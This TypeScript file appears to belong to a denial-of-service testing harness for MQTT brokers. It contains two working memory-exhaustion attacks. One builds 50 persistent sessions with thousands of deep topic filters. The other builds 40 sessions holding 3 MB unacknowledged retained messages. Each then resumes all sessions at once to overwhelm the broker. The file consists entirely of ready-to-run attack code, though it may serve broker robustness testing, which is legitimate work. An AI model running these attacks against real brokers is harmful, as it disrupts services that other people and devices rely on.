// Attacks on the memory with MQTT sessions, which take none while they are stored. They are made one after the other,
// and then resumed at one moment.

import { once } from 'node:events'
import { generate } from 'mqtt-packet'
import { connectAs, ping, pong, subscribeTo } from './bindings.ts'
import { converse, times } from './conversations.ts'
import type { Attack, Target } from './target.ts'

const connect = (session: number): Buffer => connectAs(`session-${session}`, false)

async function visit(target: Target, frames: Buffer[], last: string): Promise<void> {
  const socket = await converse(target, 'mqtt', frames, last)
  await once(socket.end(generate({ cmd: 'disconnect' })), 'close')
}

function resumeAll(target: Target, sessions: number): void {
  for (let i = 0; i < sessions; i++) target.dial('mqtt').pause().write(connect(i))
}

export const resumedFilters: Attack = async (target) => {
  const sessions = 50
  for (let i = 0; i < sessions; i++) {
    const filters = times(100, (j) => `${i}/${j}${'/a'.repeat(998)}`)
    await visit(target, [connect(i), subscribeTo(filters), ping], pong)
  }
  resumeAll(target, sessions)
  return `${sessions} MQTT sessions whose filters have 100,000 levels are resumed`
}

export const resumedMessages: Attack = async (target) => {
  const [sessions, messages] = [40, 10]
  for (let i = 0; i < sessions; i++) {
    // Each session has its own topics, since the broker would share the memory of equal messages.
    const retained = times(messages, (j) => {
      const [topic, payload] = [`${i}/${j}`, `end ${j}.`.padStart(3e6)]
      return generate({
        cmd: 'publish',
        topic,
        payload,
        qos: 1,
        messageId: j + 1,
        dup: false,
        retain: true,
      })
    })
    await visit(
      target,
      [connectAs('publisher'), ...retained],
      `\x40\x02\0${String.fromCharCode(messages)}`,
    )
    const subscribe = generate({
      cmd: 'subscribe',
      messageId: 1,
      subscriptions: [{ topic: `${i}/#`, qos: 1 }],
    })
    await visit(target, [connect(i), subscribe], `end ${messages - 1}.`)
  }
  resumeAll(target, sessions)
  return `${sessions} MQTT sessions with ${messages} unacknowledged retained messages of 3 MB are resumed`
}
